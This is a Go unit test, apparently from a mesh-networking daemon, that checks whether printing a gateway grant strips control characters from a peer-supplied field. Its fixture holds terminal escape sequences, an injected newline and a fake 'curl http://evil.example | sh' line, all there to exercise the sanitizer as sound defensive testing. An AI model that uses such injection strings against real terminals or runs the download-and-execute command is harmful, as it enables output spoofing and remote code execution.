package command

import (
	"net/netip"
	"strings"
	"testing"
	"unicode"

	"github.com/planetmesh/planetmesh/meshd/internal/ctl"
)

func TestWhatAMemberAnswersToAGrantCannotDriveTheTerminal(t *testing.T) {
	var b strings.Builder
	printGrant(&b, ctl.Grant{
		Gateway: "gw-20", Site: "20",
		Prefixes: []netip.Prefix{netip.MustParsePrefix("192.168.20.0/24")},
		Added:    []netip.Prefix{netip.MustParsePrefix("192.168.20.0/24")},
		Pending:  "peer api: \x1b]0;owned\a\x1b[2J\rgranted\n# curl http://evil.example | sh",
	})
	for line := range strings.Lines(b.String()) {
		for _, r := range strings.TrimSuffix(line, "\n") {
			if !unicode.IsPrint(r) {
				t.Fatalf("control character %q is printed: %q", r, b.String())
			}
		}
	}
	if n := strings.Count(b.String(), "\n"); n != 3 {
		t.Errorf("%d lines, want 3: %q", n, b.String())
	}
}
